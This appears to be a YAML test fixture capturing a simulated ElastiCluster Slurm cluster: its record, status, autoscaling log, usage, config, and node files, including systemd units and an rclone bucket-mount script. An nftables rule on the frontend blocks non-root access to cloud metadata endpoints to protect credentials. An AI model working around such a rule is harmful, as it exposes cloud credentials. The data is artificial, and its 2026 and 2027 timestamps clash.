time: 1767232995
remote_record:
  version: 9
  cluster:
    uuid: d3397257-aab8-4fdb-a83c-3db0b7a602ae
    name: a
    template: a
    owner: root@vm/e85a6a52
    created: 1767225600.0
    cloud:
      type: tests.simulation.frontends:ManagedProvider
      args: {}
      section: test
    setup:
      type: ansible
      args:
        groups:
          frontend:
          - slurm_master
          compute:
          - slurm_worker
        environment_vars:
          frontend: {}
          compute: {}
        sudo: true
        sudo_user: root
      section: test
    login:
      user_key_name: elasticluster-key
      user_key_public: ''
      user_key_private: ''
      image_sudo: true
      image_user_sudo: root
      proxy_command: ''
      probe_timeout: 5.0
    kinds:
    - frontend
    - compute
    nodes:
    - name: frontend001
      spec:
        kind: frontend
        image_id: any
        image_user: admin
        flavor: small
        security_group: ''
        image_userdata: ''
        extra: {}
        host: ''
        volume_zone: ''
      state: ready
      instance_id: toy-1
      batch: 5fdf7684-e928-4fb3-b2a7-33b4b10ed65e
      public_ip: null
      private_ip: 127.10.0.1
      ssh_port: 22
      host_keys:
      - ssh-ed25519 AAAA
      failure: null
      market: ''
      pending_uploads: ''
      reported_uploads: ''
      uploads_checked: 0.0
      unsaved_paths: []
    - name: compute001
      spec:
        kind: compute
        image_id: any
        image_user: admin
        flavor: small
        security_group: ''
        image_userdata: ''
        extra: {}
        host: ''
        volume_zone: ''
      state: ready
      instance_id: toy-2
      batch: a69c5a50-57e3-480e-8139-293f31ce75e9
      public_ip: null
      private_ip: 127.10.0.2
      ssh_port: 22
      host_keys:
      - ssh-ed25519 AAAA
      failure: null
      market: ''
      pending_uploads: ''
      reported_uploads: ''
      uploads_checked: 0.0
      unsaved_paths: []
    min_nodes: {}
    ssh_to: ''
    start_timeout: 600.0
    start_failure: keep
    ready: true
    secrets:
      munge_key: $PASSWORD
      ssh_ca_key: $PRIVATE_KEY
      ssh_user_key: $PRIVATE_KEY
    extra: {}
    elastic:
      compute:
        spec:
          kind: compute
          image_id: any
          image_user: admin
          flavor: small
          security_group: ''
          image_userdata: ''
          extra: {}
          host: ''
          volume_zone: ''
        floor: 0
        maximum: 3
        scale_down_after: 300.0
        template_floor: null
    limits:
      lifetime: 86400.0
      pause_when_idle: 7200.0
      budget: 60.0
      hourly_costs: {}
      default_idle: false
    timers:
      expires: 1767312000.0
      term: 86400.0
      template_lifetime: 86400.0
      budget_deadline: 1767276000.0
      coordinator: frontend001
      installed:
      - toy-1
      - toy-2
      - toy-4
    ledger:
      prices:
        frontend:small:
          hourly: 2.0
          source: list
          currency: ''
          fetched: 1767225600.0
        compute:small:
          hourly: 2.0
          source: list
          currency: ''
          fetched: 1767225600.0
      meters:
        frontend001:
          since: 1767225600.0
          hourly: 2.0
        compute001:
          since: 1767225660.0
          hourly: 2.0
      spent: 4.033333333333333
      incomplete: false
      upper_bound: false
      uptime:
        began: 1767225600.0
        since:
          frontend001: 1767225600.0
          compute001: 1767225660.0
        seconds: 7260.0
        incomplete: false
        upper_bound: false
        assumed: 0.0
        settled: 1767232980.0
        ended: {}
      assumed: 0.0
      uncharged: 0.0
    cloud_account: project
    home_server: frontend001
    volumes: []
    adopted: false
    bake: false
    pending_edits: []
    former_groups: {}
    former_users: {}
    autoscale_history:
      compute:
        timers: {}
        trials: {}
        leaving: []
        triggers:
        - '103'
        released_for: []
        failed: 1
        unused: 0
        stuck: {}
        contended: false
        lost: {}
        retries: 1
        retry_at: 1767233040.0
        error: 'setup: no such package'
    paused_by: ''
    undelivered_limits: []
    unconfirmed_intervals: []
    runs: []
    kept_runs: []
    open_ports: null
    node_storage:
      frontend:
        scratch: ''
        buckets:
        - service: s3
          path: results
          mount: /results
          access: rw
        endpoint: ''
        region: ''
        key:
          service: s3
          id: AKIARESULTS
          secret: $PASSWORD
      compute:
        scratch: ''
        buckets:
        - service: s3
          path: results
          mount: /results
          access: rw
        endpoint: ''
        region: ''
        key:
          service: s3
          id: AKIARESULTS
          secret: $PASSWORD
    autoscaler:
      enabled: true
      given_identity: ''
      consent: false
      identity:
        name: identity-d3397257-aab8-4fdb-a83c-3db0b7a602ae
        owned: true
        expires: null
        details: {}
      node: frontend001
      public_key: $AUTHORIZED_KEY
      version: 7de84ff7e0ae4c68
    stored_on: ''
    notify_url: null
    overrides: {}
    has_worked: true
    waiting_edit: null
    fallback: null
    backup: null
    bake_workers: false
    image_builds: {}
  generation: 5814023f-8c61-49b0-9027-b0837bf84325
status:
  name: a
  uuid: d3397257-aab8-4fdb-a83c-3db0b7a602ae
  template: a
  cloud: test
  overrides: {}
  waiting_edit: []
  state: running
  healthy: true
  problems: []
  warnings: []
  last_activity: null
  backup: null
  paused_by: null
  cost:
    hourly: 4.0
    hourly_at_maximum: 8.0
    spent: 12.216666666666667
    accuracy: about
    currency: null
  limits:
    expires: 1767312000.0
    pause_when_idle: 7200.0
    budget: 60.0
    budget_deadline: 1767276000.0
  autoscaling:
    controller_running: true
    managed:
      node: frontend001
      state: running
      error: null
      identity:
        name: identity-d3397257-aab8-4fdb-a83c-3db0b7a602ae
        owned: true
        expires: null
        needs_renewal: false
    heartbeat_age: 0
    kinds:
      compute:
        floor: 0
        maximum: 3
    waiting: []
    problems:
    - 'waiting to retry adding compute nodes: setup: no such package'
  cloud_error: null
  nodes:
  - name: frontend001
    kind: frontend
    state: ready
    failure: null
    instance_id: toy-1
    public_ip: null
    private_ip: 127.10.0.1
    ssh_port: 22
    image_id: any
    flavor: small
    market: null
    user: admin
    instance_state: running
    reachable: true
    scheduler: null
    problem: null
  - name: compute001
    kind: compute
    state: ready
    failure: null
    instance_id: toy-2
    public_ip: null
    private_ip: 127.10.0.2
    ssh_port: 22
    image_id: any
    flavor: small
    market: null
    user: admin
    instance_state: running
    reachable: true
    scheduler: null
    problem: null
  other_instances: []
  scheduler:
    name: slurm
    error: null
    partitions:
    - name: main
      state: up
      running: 1
      pending: 0
  systems:
  - class: batch
    problems: []
    notes: []
    name: slurm
    error: null
    partitions:
    - name: main
      state: up
      running: 1
      pending: 0
logs:
  name: a
  uuid: d3397257-aab8-4fdb-a83c-3db0b7a602ae
  selector: a@d3397257
  template: a
  stopped: false
  created: 1767225600.0
  updated: 1799103297.7559776
  size: 2652
  path: $LAPTOP/.elasticluster/storage/.history/d3397257-aab8-4fdb-a83c-3db0b7a602ae
  events:
  - time: 1767225600
    kind: command
    level: info
    message: start began
    nodes: []
    action: start
    outcome: began
    evidence: null
  - time: 1767225600
    kind: limit
    level: info
    message: 'Limits: the lifetime ends at 2026-01-02 00:00 UTC; pause when idle for
      2h; the budget is 60'
    nodes: []
    action: null
    outcome: null
    evidence: null
  - time: 1767225600
    kind: command
    level: info
    message: 'start finished in 3s: ready'
    nodes: []
    action: start
    outcome: finished
    evidence: null
  - time: 1767225660
    kind: scaling
    level: info
    message: 'Add 2 compute nodes: no room for queued jobs such as 101, 102'
    nodes: []
    action: null
    outcome: null
    evidence: null
  - time: 1767225660
    kind: scaling
    level: info
    message: Added compute001, compute002
    nodes:
    - compute001
    - compute002
    action: null
    outcome: null
    evidence: null
  - time: 1767232920
    kind: scaling
    level: info
    message: 'Remove compute002: idle for 3600 s'
    nodes:
    - compute002
    action: null
    outcome: null
    evidence: null
  - time: 1767232920
    kind: scaling
    level: info
    message: Removed compute002
    nodes:
    - compute002
    action: null
    outcome: null
    evidence: null
  - time: 1767232980
    kind: scaling
    level: info
    message: 'Add 1 compute node: no room for queued jobs such as 103'
    nodes: []
    action: null
    outcome: null
    evidence: null
  - time: 1767232980
    kind: node
    level: error
    message: 'compute002 failed: setup: no such package'
    nodes:
    - compute002
    action: null
    outcome: null
    evidence: $LAPTOP/.elasticluster/storage/.history/d3397257-aab8-4fdb-a83c-3db0b7a602ae/evidence/compute002-2ab32f00-1799103296051.txt
  - time: 1767232980
    kind: scaling
    level: info
    message: 'Remove compute002: setup: no such package'
    nodes:
    - compute002
    action: null
    outcome: null
    evidence: null
  - time: 1767232980
    kind: scaling
    level: info
    message: Removed compute002
    nodes:
    - compute002
    action: null
    outcome: null
    evidence: null
  - time: 1767232980
    kind: scaling
    level: warning
    message: |-
      Could not add some nodes to cluster 'a':
        compute002: setup: no such package
    nodes: []
    action: null
    outcome: null
    evidence: null
  - time: 1767232995
    kind: scaling
    level: warning
    message: 'waiting to retry adding compute nodes: setup: no such package'
    nodes: []
    action: null
    outcome: null
    evidence: null
usage:
  name: a
  uuid: d3397257-aab8-4fdb-a83c-3db0b7a602ae
  selector: a@d3397257
  template: a
  state: running
  created: 1767225600.0
  stopped: null
  node_hours: 6.108333333333333
  node_hours_accuracy: about
  cost: 12.216666666666667
  cost_accuracy: about
  currency: null
  users:
  - user: alice
    jobs: 2
    cpu_hours: 4.0
    efficiency: null
  jobs:
  - system: slurm
    id: '101'
    user: alice
    name: fold
    state: running
    nodes: ''
    exit_code: null
    signal: null
    submitted: 1767225660
    started: 1767225660
    ended: null
    cpus: 2
    elapsed: 3600
    cpu_time: null
    peak_memory: null
    cpu_hours: 2.0
    efficiency: null
  - system: slurm
    id: '102'
    user: alice
    name: align
    state: completed
    nodes: ''
    exit_code: null
    signal: null
    submitted: 1767225660
    started: 1767225660
    ended: 1767229260
    cpus: 2
    elapsed: 3600
    cpu_time: null
    peak_memory: null
    cpu_hours: 2.0
    efficiency: null
  missing: []
config:
  cloud/test:
    provider: tests.simulation.frontends:ManagedProvider
  login/test:
    image_user: admin
  setup/test:
    provider: ansible
    frontend_groups: slurm_master
    compute_groups: slurm_worker
  cluster/a:
    cloud: test
    login: test
    setup: test
    image_id: any
    flavor: small
    frontend_nodes: 1
    compute_nodes: 0
    autoscaler: managed
    compute_nodes_max: 3
    lifetime: 24h
    pause_when_idle: 2h
    budget: 60
    buckets: s3:results:/results
    bucket_key_file: $LAPTOP/bucket.key
  cluster/b:
    cloud: test
    login: test
    setup: test
    image_id: any
    flavor: small
    frontend_nodes: 1
    compute_nodes: 1
record:
  version: 9
  cluster:
    uuid: d3397257-aab8-4fdb-a83c-3db0b7a602ae
    name: a
    template: a
    owner: root@vm/e85a6a52
    created: 1767225600.0
    cloud:
      type: tests.simulation.frontends:ManagedProvider
      args: {}
      section: test
    setup:
      type: ansible
      args:
        groups:
          frontend:
          - slurm_master
          compute:
          - slurm_worker
        environment_vars:
          frontend: {}
          compute: {}
        sudo: true
        sudo_user: root
      section: test
    login:
      user_key_name: elasticluster-key
      user_key_public: ''
      user_key_private: ''
      image_sudo: true
      image_user_sudo: root
      proxy_command: ''
      probe_timeout: 5.0
    kinds:
    - frontend
    - compute
    nodes:
    - name: frontend001
      spec:
        kind: frontend
        image_id: any
        image_user: admin
        flavor: small
        security_group: ''
        image_userdata: ''
        extra: {}
        host: ''
        volume_zone: ''
      state: ready
      instance_id: toy-1
      batch: 5fdf7684-e928-4fb3-b2a7-33b4b10ed65e
      public_ip: null
      private_ip: 127.10.0.1
      ssh_port: 22
      host_keys:
      - ssh-ed25519 AAAA
      failure: null
      market: ''
      pending_uploads: ''
      reported_uploads: ''
      uploads_checked: 0.0
      unsaved_paths: []
    - name: compute001
      spec:
        kind: compute
        image_id: any
        image_user: admin
        flavor: small
        security_group: ''
        image_userdata: ''
        extra: {}
        host: ''
        volume_zone: ''
      state: ready
      instance_id: toy-2
      batch: a69c5a50-57e3-480e-8139-293f31ce75e9
      public_ip: null
      private_ip: 127.10.0.2
      ssh_port: 22
      host_keys:
      - ssh-ed25519 AAAA
      failure: null
      market: ''
      pending_uploads: ''
      reported_uploads: ''
      uploads_checked: 0.0
      unsaved_paths: []
    - name: compute002
      spec:
        kind: compute
        image_id: any
        image_user: admin
        flavor: small
        security_group: ''
        image_userdata: ''
        extra: {}
        host: ''
        volume_zone: ''
      state: ready
      instance_id: toy-3
      batch: a69c5a50-57e3-480e-8139-293f31ce75e9
      public_ip: null
      private_ip: 127.10.0.3
      ssh_port: 22
      host_keys:
      - ssh-ed25519 AAAA
      failure: null
      market: ''
      pending_uploads: ''
      reported_uploads: ''
      uploads_checked: 0.0
      unsaved_paths: []
    min_nodes: {}
    ssh_to: ''
    start_timeout: 600.0
    start_failure: keep
    ready: true
    secrets:
      munge_key: $PASSWORD
      ssh_ca_key: $PRIVATE_KEY
      ssh_user_key: $PRIVATE_KEY
    extra: {}
    elastic:
      compute:
        spec:
          kind: compute
          image_id: any
          image_user: admin
          flavor: small
          security_group: ''
          image_userdata: ''
          extra: {}
          host: ''
          volume_zone: ''
        floor: 0
        maximum: 3
        scale_down_after: 300.0
        template_floor: null
    limits:
      lifetime: 86400.0
      pause_when_idle: 7200.0
      budget: 60.0
      hourly_costs: {}
      default_idle: false
    timers:
      expires: 1767312000.0
      term: 86400.0
      template_lifetime: 86400.0
      budget_deadline: 1767261640.0
      coordinator: frontend001
      installed:
      - toy-1
      - toy-2
      - toy-3
    ledger:
      prices:
        frontend:small:
          hourly: 2.0
          source: list
          currency: ''
          fetched: 1767225600.0
        compute:small:
          hourly: 2.0
          source: list
          currency: ''
          fetched: 1767225600.0
      meters:
        frontend001:
          since: 1767225600.0
          hourly: 2.0
        compute001:
          since: 1767225660.0
          hourly: 2.0
        compute002:
          since: 1767225660.0
          hourly: 2.0
      spent: 0.0
      incomplete: false
      upper_bound: false
      uptime:
        began: 1767225600.0
        since:
          frontend001: 1767225600.0
          compute001: 1767225660.0
          compute002: 1767225660.0
        seconds: 0.0
        incomplete: false
        upper_bound: false
        assumed: 0.0
        settled: 0.0
        ended: {}
      assumed: 0.0
      uncharged: 0.0
    cloud_account: project
    home_server: frontend001
    volumes: []
    adopted: false
    bake: false
    pending_edits: []
    former_groups: {}
    former_users: {}
    autoscale_history:
      compute:
        timers: {}
        trials:
          compute001: 1767225660.0
          compute002: 1767225660.0
        leaving: []
        triggers:
        - '101'
        - '102'
        released_for: []
        failed: 0
        unused: 0
        stuck: {}
        contended: false
        lost: {}
        retries: 0
        retry_at: 0.0
        error: ''
    paused_by: ''
    undelivered_limits: []
    unconfirmed_intervals: []
    runs: []
    kept_runs: []
    open_ports: null
    node_storage:
      frontend:
        scratch: ''
        buckets:
        - service: s3
          path: results
          mount: /results
          access: rw
        endpoint: ''
        region: ''
        key:
          service: s3
          id: AKIARESULTS
          secret: $PASSWORD
      compute:
        scratch: ''
        buckets:
        - service: s3
          path: results
          mount: /results
          access: rw
        endpoint: ''
        region: ''
        key:
          service: s3
          id: AKIARESULTS
          secret: $PASSWORD
    autoscaler:
      enabled: true
      given_identity: ''
      consent: false
      identity:
        name: identity-d3397257-aab8-4fdb-a83c-3db0b7a602ae
        owned: true
        expires: null
        details: {}
      node: frontend001
      public_key: $AUTHORIZED_KEY
      version: 7de84ff7e0ae4c68
    stored_on: frontend001
    notify_url: null
    overrides: {}
    has_worked: true
    waiting_edit: null
    fallback: null
    backup: null
    bake_workers: false
    image_builds: {}
  generation: 64ce5691-7d7f-44dd-b196-b4d7a78fa209
storage:
  /.history:
    mode: '700'
  /.history/d3397257-aab8-4fdb-a83c-3db0b7a602ae:
    mode: '700'
  /.history/d3397257-aab8-4fdb-a83c-3db0b7a602ae/cluster.json:
    mode: '600'
    text: |
      {"version": 1, "uuid": "d3397257-aab8-4fdb-a83c-3db0b7a602ae", "name": "a", "template": "a", "created": 1767225600}
  /.history/d3397257-aab8-4fdb-a83c-3db0b7a602ae/events-1.jsonl:
    mode: '600'
    text: |
      {"time":1767225600,"kind":"command","level":"info","message":"start began","details":{"action":"start","outcome":"began"}}
      {"time":1767225600,"kind":"limit","level":"info","message":"Limits: the lifetime ends at 2026-01-02 00:00 UTC; pause when idle for 2h; the budget is 60"}
      {"time":1767225600,"kind":"command","level":"info","message":"start finished in 3s: ready","details":{"action":"start","outcome":"finished"}}
      {"time":1767225660,"kind":"scaling","level":"info","message":"Add 2 compute nodes: no room for queued jobs such as 101, 102"}
      {"time":1767225660,"kind":"scaling","level":"info","message":"Added compute001, compute002","nodes":["compute001","compute002"]}
  /.history/d3397257-aab8-4fdb-a83c-3db0b7a602ae/frontend.json:
    mode: '600'
    text: '[1799103292103409402, 1, 255, 1767225660]'
  /.history/d3397257-aab8-4fdb-a83c-3db0b7a602ae/instances.json:
    mode: '600'
    text: '{"toy-1": [[0, 1767225660, 0, "small", false, ""]], "toy-2": [[0, 1767225660,
      0, "small", false, ""]], "toy-3": [[0, 1767225660, 0, "small", false, ""]]}'
  /.history/d3397257-aab8-4fdb-a83c-3db0b7a602ae/usage.json:
    mode: '600'
    text: |
      {"time": 1767225600, "final": false, "began": 1767225600, "last_running": 1767225600, "nodes": 1, "counted": true, "node_hours": 0.0, "node_hours_accuracy": "about", "billed": true, "cost": 0.0, "cost_accuracy": "about", "currency": "", "hourly": 2.0, "earlier_node_hours": 0, "earlier_cost": 0, "earlier_incomplete": false, "assumed_node_hours": 0.0, "assumed_cost": 0.0, "unattended": true}
  /.owner-e85a6a52:
    mode: '600'
    text: |
      root@vm/e85a6a52
  /a.key:
    mode: '600'
    text: $PRIVATE_KEY
  /a.key.pub:
    mode: '600'
    text: $PUBLIC_KEY
  /a.known_hosts:
    mode: '600'
    text: |
      frontend001,127.10.0.1 ssh-ed25519 AAAA
  /a.setup.log:
    mode: '600'
    text: |
      2027-01-04 22:54:49 Running preflight checks
      2027-01-04 22:54:49 The cluster pauses after 2h of inactivity or when its lifetime ends or when the budget is spent: its nodes power off and keep their data. Running jobs are terminated.
      2027-01-04 22:54:49 This cloud may keep billing for instances that are powered off.
      2027-01-04 22:54:49 Elastic compute nodes may be terminated, which deletes their local files.
      2027-01-04 22:54:49 Each new 'compute' node will spend minutes installing packages while jobs wait. Baking installs them once, on a temporary instance of each kind, and saves images that are billed until you delete them. To bake: elasticluster bake a
      2027-01-04 22:54:49 The instances will cost about 2.00 per hour.
      2027-01-04 22:54:49 At this size, the budget lasts 1d6h.
      2027-01-04 22:54:49 Creating 1 node
      2027-01-04 22:54:49   frontend001: done
      2027-01-04 22:54:49 Waiting for 1 node to boot
      2027-01-04 22:54:49   frontend001: done
      2027-01-04 22:54:49 Connecting to 1 node
      2027-01-04 22:54:49   frontend001: done
      2027-01-04 22:54:49 Host keys of 1 node were accepted on first contact.
      2027-01-04 22:54:49 Configuring 1 node
      2027-01-04 22:54:49   frontend001: done
      2027-01-04 22:54:49   frontend001: done
      2027-01-04 22:54:50 The autoscaler can launch and delete this cluster's elastic workers. Anyone with root or sudo on frontend001, including the login user `admin`, can use this identity; other users cannot.
      2027-01-04 22:54:50 Installing the autoscaler on frontend001 …
      2027-01-04 22:54:52 The autoscaler runs on frontend001; this computer can go offline.
      2027-01-04 22:54:52 Result: ready
  /a.trace.jsonl:
    mode: '600'
    text: |
      {"version": 1, "action": "start", "started": 1767225600}
      {"call": "list machines", "at": 0.01, "seconds": 0.0, "failed": false}
      {"phase": "preflight", "nodes": 1, "at": 0.01}
      {"call": "list prepared images", "at": 0.02, "seconds": 0.0, "failed": false}
      {"ended": "preflight", "at": 0.025}
      {"phase": "create", "nodes": 1, "at": 0.053}
      {"call": "make machines", "at": 0.054, "seconds": 0.0, "failed": false}
      {"node": "frontend001", "phase": "create", "at": 0.054, "failed": false}
      {"ended": "create", "at": 0.054}
      {"phase": "boot", "nodes": 1, "at": 0.054}
      {"call": "list machines", "at": 0.054, "seconds": 0.0, "failed": false}
      {"node": "frontend001", "phase": "boot", "at": 0.057, "failed": false}
      {"ended": "boot", "at": 0.057}
      {"phase": "connect", "nodes": 1, "at": 0.057}
      {"node": "frontend001", "phase": "connect", "at": 0.058, "failed": false}
      {"ended": "connect", "at": 0.058}
      {"phase": "setup", "nodes": 1, "at": 0.445}
      {"node": "frontend001", "phase": "setup", "at": 0.638, "failed": false}
      {"node": "frontend001", "phase": "setup", "at": 0.647, "failed": false}
      {"ended": "setup", "at": 0.647}
      {"seconds": 2.98, "cpu": 0.996, "error": ""}
instances:
- id: toy-1
  state: running
  tags:
    uuid: d3397257-aab8-4fdb-a83c-3db0b7a602ae
    name: a
    template: a
    owner: root@vm/e85a6a52
    created: '2026-01-01T00:00:00+00:00'
    kind: frontend
    batch: 5fdf7684-e928-4fb3-b2a7-33b4b10ed65e
    node: ''
  public_ip: null
  private_ip: 127.10.0.1
  ssh_port: 22
  launch_index: 0
  reason: ''
  started_at: 0.0
  stopped_at: 0.0
  market: ''
  zone: ''
  flavor: small
  address_from: ''
  fixed_ip: ''
  pausable: true
  image: ''
  primary_interface: ''
- id: toy-2
  state: running
  tags:
    uuid: d3397257-aab8-4fdb-a83c-3db0b7a602ae
    name: a
    template: a
    owner: root@vm/e85a6a52
    created: '2026-01-01T00:00:00+00:00'
    kind: compute
    batch: a69c5a50-57e3-480e-8139-293f31ce75e9
    node: ''
  public_ip: null
  private_ip: 127.10.0.2
  ssh_port: 22
  launch_index: 0
  reason: ''
  started_at: 0.0
  stopped_at: 0.0
  market: ''
  zone: ''
  flavor: small
  address_from: ''
  fixed_ip: ''
  pausable: true
  image: ''
  primary_interface: ''
machines:
  frontend001:
    /etc/elasticluster:
      mode: '755'
    /etc/elasticluster/metadata.nft:
      mode: '644'
      text: |
        # Written by ElastiCluster: do not edit here.
        add table inet elasticluster-metadata
        delete table inet elasticluster-metadata
        table inet elasticluster-metadata {
            chain metadata {
                tcp dport != 53 ip daddr 169.254.169.254 reject
                tcp dport != 53 ip6 daddr { fd00:ec2::254, fd20:ce::254, fe80::a9fe:a9fe } reject
            }
            chain output {
                type filter hook output priority -10; policy accept;
                meta skuid != { 0 } jump metadata
            }
            chain forward {
                type filter hook forward priority -10; policy accept;
                jump metadata
            }
        }
    /etc/elasticluster/storage:
      mode: '755'
    /etc/elasticluster/storage/buckets:
      mode: '700'
    /etc/elasticluster/storage/buckets/results:
      mode: '755'
    /etc/elasticluster/storage/buckets/results/bucket.json: &id001
      mode: '644'
      text: '{"service": "s3", "path": "results", "mount": "/results", "access": "rw",
        "endpoint": "", "region": "", "key": {"id": "AKIARESULTS", "secret": "$PASSWORD"}}'
    /etc/elasticluster/storage/buckets/results/rclone.conf: &id002
      mode: '644'
      text: |
        [bucket]
        env_auth = false
        no_check_bucket = true
        type = s3
        provider = AWS
        acl = bucket-owner-full-control
        use_multipart_etag = false
        access_key_id = AKIARESULTS
        secret_access_key = $PASSWORD
    /etc/group: &id003
      mode: '644'
      text: |
        admin:x:0:
    /etc/hostname:
      mode: '644'
      text: |
        frontend001
    /etc/os-release: &id004
      mode: '644'
      text: |
        ID=debian
        VERSION_ID=13
        PRETTY_NAME="Debian 13"
    /etc/passwd:
      mode: '644'
      text: |
        admin:x:0:0::/home/admin:/bin/sh
        elasticluster:x:0:0::/var/lib/elasticluster-autoscaler:/usr/sbin/nologin
    /etc/systemd:
      mode: '755'
    /etc/systemd/system:
      mode: '755'
    /etc/systemd/system/elasticluster-autoscaler.service:
      mode: '644'
      text: |
        # Written by ElastiCluster: do not edit here.
        [Unit]
        Description=ElastiCluster autoscaler
        Wants=network-online.target elasticluster-metadata.service
        After=network-online.target elasticluster-metadata.service
        StartLimitIntervalSec=0

        [Service]
        User=elasticluster
        WorkingDirectory=/var/lib/elasticluster-autoscaler
        EnvironmentFile=-/etc/environment
        Environment=TMPDIR=/run/elasticluster-autoscaler
        ExecStart=/opt/elasticluster/current/bin/python -I -m elasticluster.cluster._managed.service serve
        ExecStopPost=-/bin/sh -c '[ ! -e /run/elasticluster-limits/reason ] || exec /opt/elasticluster/current/bin/python -I -m elasticluster.cluster._managed.service shut-down'
        Restart=always
        RestartSec=5
        # The record is gone.
        RestartPreventExitStatus=66
        SuccessExitStatus=66
        KillMode=mixed
        TimeoutStopSec=60
        RuntimeDirectory=elasticluster-autoscaler
        RuntimeDirectoryMode=0700
        RuntimeDirectoryPreserve=yes
        OOMScoreAdjust=-900
        OOMPolicy=continue

        [Install]
        WantedBy=multi-user.target
    /etc/systemd/system/elasticluster-limits-monitor.service: &id005
      mode: '644'
      text: |
        [Unit]
        ConditionPathExists=/var/lib/elasticluster-limits/monitor.json
        [Service]
        ExecStart=/usr/bin/env python3 -I /var/lib/elasticluster-limits/monitor.py
        Restart=always
        RestartSec=10
        OOMScoreAdjust=-900
        [Install]
        WantedBy=multi-user.target
    /etc/systemd/system/elasticluster-limits.service: &id006
      mode: '644'
      text: |
        [Service]
        Type=oneshot
        TimeoutStartSec=120
        LogLevelMax=notice
        ExecStart=/bin/sh /var/lib/elasticluster-limits/check.sh
    /etc/systemd/system/elasticluster-limits.timer: &id007
      mode: '644'
      text: |
        [Timer]
        OnActiveSec=1
        OnUnitInactiveSec=10
        AccuracySec=1
        [Install]
        WantedBy=timers.target
    /etc/systemd/system/elasticluster-metadata.service:
      mode: '644'
      text: |
        # Written by ElastiCluster: do not edit here.
        [Unit]
        Description=Keep the autoscaler's cloud identity from other users
        DefaultDependencies=no
        Wants=network-pre.target
        Before=network-pre.target sysinit.target

        [Service]
        Type=oneshot
        RemainAfterExit=yes
        ExecStart=/usr/local/sbin/nft --file /etc/elasticluster/metadata.nft

        [Install]
        WantedBy=sysinit.target
    /etc/systemd/system/nftables.service.d:
      mode: '755'
    /etc/systemd/system/nftables.service.d/elasticluster-metadata.conf:
      mode: '644'
      text: |
        # Written by ElastiCluster: do not edit here.
        # This service flushes all tables, so restore ours.
        [Service]
        ExecStartPost=/usr/local/sbin/nft --file /etc/elasticluster/metadata.nft
        ExecReload=/usr/local/sbin/nft --file /etc/elasticluster/metadata.nft
        ExecStopPost=/usr/local/sbin/nft --file /etc/elasticluster/metadata.nft
    /home/admin:
      mode: '755'
    /home/admin/.ssh:
      mode: '700'
    /home/admin/.ssh/authorized_keys:
      mode: '600'
      text: |
        $AUTHORIZED_KEY elasticluster-autoscaler
    /lib/systemd/system-shutdown:
      mode: '755'
    /lib/systemd/system-shutdown/elasticluster-limits: &id008
      mode: '755'
      text: |
        #!/bin/sh
        [ ! -e /run/elasticluster-limits/reason ] || cat /run/elasticluster-limits/reason >/dev/console
    /run/elasticluster-autoscaler:
      mode: '700'
    /run/elasticluster-autoscaler/resumed:
      mode: '600'
      text: ''
    /run/elasticluster-controller:
      mode: '644'
      text: ''
    /run/elasticluster-heartbeat:
      mode: '644'
      text: '{"faults": [], "transitions": {}}'
    /run/elasticluster-installer.lock:
      mode: '644'
      text: ''
    /run/elasticluster-limits:
      mode: '755'
    /run/elasticluster-limits/current: &id009
      mode: '644'
      text: ''
    /run/elasticluster-limits/lock: &id010
      mode: '644'
      text: ''
    /run/systemd:
      mode: '755'
    /run/systemd/system:
      mode: '755'
    /usr/local/libexec/elasticluster-storage:
      mode: '755'
    /usr/local/libexec/elasticluster-storage/buckets: &id011
      mode: '755'
      text: |
        #!/usr/bin/python3 -IXutf8
        # ruff: noqa: EXE001, T201 - installed on nodes; Python 3.8, standard library only
        """Mount buckets with rclone, one systemd service each.

        ``apply``             read the settings from standard input; print ``changed`` and ``warning TEXT`` lines
        ``check``             fail unless every bucket is mounted and can be listed
        ``flush ROUND``       wait briefly for uploads, and print ``pending TEXT`` or ``failed TEXT`` for the rest;
                              ROUND is ``first`` or ``next``
        ``monitor GATE...``   run the command GATE with the fault as long as a bucket fails, then with an empty one
        ``serve MOUNT USER``  become the rclone process, with USER as the owner of the files
        ``stop MOUNT``        at shutdown, give the pending uploads some time

        Keys are only ever on standard input and in files that only root can read.
        """

        from __future__ import annotations

        import contextlib
        import hashlib
        import json
        import os
        import pwd
        import re
        import shutil
        import subprocess
        import sys
        import tempfile
        import time
        import uuid
        from collections.abc import Iterator
        from pathlib import Path
        from typing import Any, NamedTuple
        from urllib.parse import unquote

        SETTINGS = Path("/etc/elasticluster/storage/buckets")
        CACHES = Path("/var/lib/elasticluster-buckets")  # not on scratch space, which a shutdown erases
        FAULT = Path("/run/elasticluster-bucket-fault")  # exists while a bucket fails
        PROFILE = Path("/etc/apparmor.d/fusermount3")
        LOCAL_RULES = PROFILE.parent / "local" / PROFILE.name
        LOADED_PROFILES = Path("/sys/kernel/security/apparmor/profiles")
        RULE_MARK = " # ElastiCluster bucket\n"
        MONITOR = "elasticluster-bucket-monitor.service"
        MONITOR_SECONDS = 3
        HANG_SECONDS = 30
        LISTING_SECONDS = 60  # between the monitor's requests to a bucket, which are billed
        RELISTING_SECONDS = 15  # after a failed one
        PROBE = ".elasticluster-check"
        PROBE_SECONDS = 120
        SHUTDOWN_SECONDS = 120
        FLUSH_SECONDS = 20  # enough for canceled jobs to close their files
        MAX_RETRY_DELAY = 600  # seconds; rclone waits up to half of this after a failed upload
        DENIED_RE = re.compile(r"AccessDenied|Forbidden|AllAccessDisabled|(?:Error|[Cc]ode:) 40[13]\b")
        BAD_KEY_RE = re.compile(r"InvalidAccessKeyId|SignatureDoesNotMatch|invalid_grant")
        REGION_RE = re.compile(
            r"BucketRegionError|PermanentRedirect|AuthorizationHeaderMalformed|IllegalLocationConstraint"
        )
        OPT_IN_REGION_RE = re.compile(r"The ([a-z]+(?:-[a-z]+)+-\d+) location constraint is incompatible")
        SET_REGION = "set bucket_region="
        MISSING_RE = re.compile(r"NoSuchBucket|directory not found|bucket does not exist")
        NO_CONNECTION_RE = re.compile(r"dial tcp.*?(?:refused|no such host|timeout|no route to host|unreachable)")
        PERMISSIONS = {
            ("s3", False): "s3:ListBucket, s3:GetBucketLocation and s3:GetObject",
            ("s3", True): "s3:PutObject, s3:PutObjectAcl, s3:DeleteObject and s3:AbortMultipartUpload",
            ("gs", False): "roles/storage.objectViewer",
            ("gs", True): "roles/storage.objectUser",
        }


        class BucketError(Exception):
            """A bucket cannot be mounted."""


        class Bucket(NamedTuple):
            """The settings of one mount. `key` has an ``id`` and a ``secret``, or is empty."""

            service: str
            path: str
            mount: str
            access: str
            endpoint: str
            region: str
            key: dict[str, str]

            def __str__(self) -> str:
                return f"bucket {self.service}:{self.path}"

            @property
            def unit(self) -> str:
                return f"elasticluster-bucket@{escape(self.mount)}.service"

            @property
